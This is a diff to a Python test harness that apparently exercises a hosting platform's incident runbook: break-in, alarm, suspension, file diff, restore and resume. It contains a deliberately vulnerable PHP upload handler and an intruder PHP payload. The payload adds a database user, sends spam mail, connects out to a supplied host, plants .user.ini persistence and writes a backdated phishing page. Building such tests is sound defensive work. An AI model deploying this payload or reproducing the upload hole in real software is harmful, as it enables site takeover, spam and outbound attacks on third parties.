@@ -17,6 +17,7 @@ INDEX = """<?php $db = new mysqli(getenv('DB_HOST'), getenv('DB_USER'), getenv('
 HOLE = "<?php file_put_contents('uploads/' . $_GET['name'], $_GET['text']);"
 INTRUDER = """<?php chdir('..');
     ob_start(); require 'index.php'; $db->query("INSERT INTO users VALUES ('intruder')");
+    mail('ann@example.net', 'Spam', 'Spam'); @fsockopen($_GET['victim'], 8000, timeout: 2);
     session_start(); session_write_close();
     file_put_contents('.user.ini', 'auto_prepend_file=' . __FILE__);
     file_put_contents('about.txt', 'phishing'); touch('about.txt', 1000000000);
@@ -26,11 +27,18 @@ INTRUDER = """<?php chdir('..');
 
 
 class Runbook:
-    """`shell` runs commands on the operator's machine, in `home`. `get` requests a path of the site."""
+    """`shell` runs commands on the operator's machine, in `home`. `get` requests a path of the site.
 
-    def __init__(self, home: pathlib.Path, shell: Callable[[str], str], get: Callable[[str], tuple[int, str]]) -> None:
+    The intruder connects to port 8000 of `outside`. Lines of the page with a word of `left_out` are skipped.
+    """
+
+    def __init__(self, home: pathlib.Path, shell: Callable[[str], str], get: Callable[[str], tuple[int, str]], outside: str,
+                 left_out: tuple[str, ...] = ()) -> None:
         self.home, self.shell, self.get, self.backup_time = home, shell, get, ""
-        self.blocks = re.findall(r"(?ms)^```sh\n(.*?)^```$", PAGE.read_text(encoding="utf-8"))
+        self.outside, self.break_in_time, self.has_firewall = outside, "", "outgoing" not in left_out
+        page = "".join(line for line in PAGE.read_text(encoding="utf-8").splitlines(True) if not set(line.split()) & set(left_out))
+        self.blocks = [block for block in re.findall(r"(?ms)^```sh\n(.*?)^```$", page) if block]
+        [self.keys] = re.findall(r"(?ms)^```ini\n.*?\n(.*?)^```$", page)
 
     @staticmethod
     def wait_for(what: str, condition: Callable[[], Any]) -> None:
@@ -46,7 +54,10 @@ class Runbook:
         """The one block that has it, and has not been typed yet."""
         [block] = [block for block in self.blocks if word in block]
         self.blocks.remove(block)
-        return self.shell(block.replace("2026-12-24 18:00", self.backup_time))
+        for example, value in (("2026-12-24 18:00", self.backup_time), ("2026-12-25 03:00", self.break_in_time), ("192.0.2.7", self.outside),
+                               ("$EDITOR", rf"sed -i '/^\[site {SITE}\]/r keys'")):
+            block = block.replace(example, value)
+        return self.shell(block)
 
     def write(self, folder: str, files: dict[str, str]) -> None:
         for name, text in files.items():
@@ -62,11 +73,13 @@ class Runbook:
 
     def break_in(self) -> None:
         assert self.get("/upload.php?" + urllib.parse.urlencode({"name": "photo.php", "text": INTRUDER}))[0] == 200
-        assert self.get("/uploads/photo.php")[0] == 200
+        assert self.get(f"/uploads/photo.php?victim={self.outside}")[0] == 200
+        self.break_in_time = time.strftime("%F %H:%M", time.gmtime())
         self.wait_for("the forged page", lambda: self.get("/about.txt") == (200, "phishing"))
         self.wait_for("the alarm", lambda: f"runaway: {SITE}" in self.do("why || true"))
 
     def stop(self) -> None:
+        assert not self.has_firewall or SITE in self.type(" --to ")
         assert re.search(r"(?m)^php\d: +php-cgi +\d+ +\d+ [RD] ", self.type(" ps "))
         self.wait_for("the suspension", lambda: self.get("/about.txt")[0] == 503 and not self.do(f"ps {SITE}"))
         assert "is suspended" in self.do(f"run {SITE} -- php index.php 2>&1 || true")
@@ -78,7 +91,8 @@ class Runbook:
         self.wait_for("the last batch of the log", lambda: "GET /uploads/photo.php" in self.do(f"access-log {SITE} || true"))
         found = self.type("files diff")
         for line in (r"\S+ +2001-\S+ +0644 +8 +/about.txt", "changed +/about.txt", "added +/.user.ini", "added +/uploads/photo.php",
-                     r" +fastcgi_finish_request\(\);.*", r'.*"GET /upload.php\?name=photo.php.*'):
+                     r" +fastcgi_finish_request\(\);.*", r'.*"GET /upload.php\?name=photo.php.*', r".*ann@example.net.*uploads/photo.php:\d.*",
+                     *[rf".* {self.outside}:8000 .*"] * self.has_firewall):
             assert re.search(f"(?m)^{line}$", found), f"{line}\n{found}"
         assert self.do(f"files list {SITE} /rounds") == rounds
 
@@ -88,12 +102,13 @@ class Runbook:
         assert self.do(f"files diff {SITE} --as-of {self.backup_time} | sort").split() == ["added", "/rounds", "changed", "/about.txt"]
         self.type(" restore ")
         assert self.do(f"files diff {SITE} --as-of {self.backup_time}") == "" and self.get("/")[0] == 503
-        assert "sess_" in self.do(f"files list {SITE} /.sessions")
+        assert "ann@" in self.do(f"mail queue {SITE}") and "sess_" in self.do(f"files list {SITE} /.sessions")
         self.write("update", {"upload.php": HOLE + "echo 'updated';"})
         self.type("/.sessions")
-        assert "sess_" not in self.do(f"files list {SITE} /.sessions")
+        assert "ann@" not in self.do(f"mail queue {SITE}") and "sess_" not in self.do(f"files list {SITE} /.sessions")
 
     def resume(self) -> None:
+        (self.home / "keys").write_text(self.keys)
         self.type(" resume ")
         self.wait_for("the shop", lambda: self.get("/") == (200, "users: 0"))
         assert self.get("/about.txt") == (200, "the shop")
